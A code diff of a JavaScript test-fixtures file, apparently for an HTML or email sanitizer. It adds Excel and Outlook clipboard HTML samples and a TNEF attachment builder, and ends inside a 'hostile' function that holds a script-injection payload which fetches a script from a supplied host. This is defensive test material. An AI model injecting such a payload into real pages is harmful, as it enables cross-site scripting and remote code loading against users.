@@ -47,6 +47,27 @@ export const ORDINARY = {
   },
 };
 
+export const EXCEL = `<html><head><style><!--table {mso-displayed-decimal-separator:"\\.";} .xl66 {color:red; border:.5pt solid windowtext;}
+  td {color:black; border:none; font-family:Calibri;} .xl65 {font-weight:700; background:yellow;} --></style></head>
+  <body><table style='border-collapse:collapse'><!--StartFragment--><tr><td class=xl65>Item</td><td class=xl65 style='background:lime'>Price</td></tr>
+  <tr><td>Overdue</td><td class=xl66 align=right>240.00</td></tr><!--EndFragment--></table></body></html>`;
+export const OUTLOOK = `<html><head><style><!-- p.MsoNormal {margin:0cm; font-family:"Calibri",sans-serif;} --></style></head><body><div class=WordSection1>
+  <p class=MsoNormal>Which paper?<o:p></o:p></p><p class=MsoNormal><o:p>&nbsp;</o:p></p><ol><li>Which date?</li><li>Which price?</li></ol></div></body></html>`;
+
+/** Returns a TNEF attachment that contains one file. */
+export function winmail(name, content) {
+  const attribute = (id, value) => {
+    const bytes = Buffer.concat([Buffer.alloc(9, 2), Buffer.from(value), Buffer.alloc(2)]);
+    bytes.writeUInt32LE(id, 1);
+    bytes.writeUInt32LE(bytes.length - 11, 5);
+    bytes.writeUInt16LE(bytes.subarray(9).reduce((sum, byte) => sum + byte, 0) & 0xffff, bytes.length - 2);
+    return bytes;
+  };
+  // The attributes are attAttachRendData, attAttachTitle and attAttachData.
+  const attributes = [attribute(0x69002, Buffer.alloc(14)), attribute(0x18010, `${name}\0`), attribute(0x6800f, content)];
+  return { name: "winmail.dat", type: "application/ms-tnef", bytes: Buffer.concat([Buffer.from("789f3e220100", "hex"), ...attributes]) };
+}
+
 /** All that it tries to reach is at `there`. */
 export function hostile(there) {
   const run = `top.hacked=1;alert(1);fetch('${there}/script')`;
